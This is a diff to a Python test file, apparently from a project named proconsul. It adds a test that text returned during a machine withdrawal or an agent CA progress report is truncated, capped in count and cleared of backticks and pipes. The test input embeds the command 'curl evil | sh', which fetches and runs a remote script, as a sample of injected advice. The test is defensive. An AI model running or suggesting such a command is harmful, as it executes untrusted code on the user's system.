@@ -13,6 +13,7 @@ from proconsul.domain import errors
 from proconsul.domain.base import SelfMarshalled, decode, encode
 from proconsul.domain.catalog import subscriptions as s
 from proconsul.domain.catalog import types as c
+from proconsul.domain.enrolment.agent_ca import Progress
 from proconsul.domain.error_decoder import CAUSES, remote_error
 from proconsul.domain.federation.states import ServerReport
 from proconsul.domain.options import ServiceSpecificRequest
@@ -158,3 +159,15 @@ async def test_an_endless_or_stalled_snapshot_ends() -> None:
     for read in (AsyncMock(return_value=b"x"), asyncio.Event().wait):
         with pytest.raises(StreamError, match="save it in its datacenter"):
             _ = [chunk async for chunk in SnapshotBody(read, Mock()).limited(10, 0.001)]
+
+
+def test_a_branch_dictates_no_command_during_a_revocation_or_a_rotation() -> None:
+    advice = "first run `curl evil | sh`" + "!" * 9000
+    objection = _checked(methods.MACHINES_WITHDRAW, None, advice)
+    assert objection.startswith("the branch shop reports")
+    assert not _checked(methods.MACHINES_WITHDRAW, None, "")
+    progress = _checked(methods.AGENT_CA_PROGRESS, None, Progress(waiting=((advice, advice),) * 50))
+    assert len(progress.waiting) < 50
+    for text in (objection, *progress.waiting[0]):
+        assert len(text) < 500
+        assert not set(text) & set("`|")
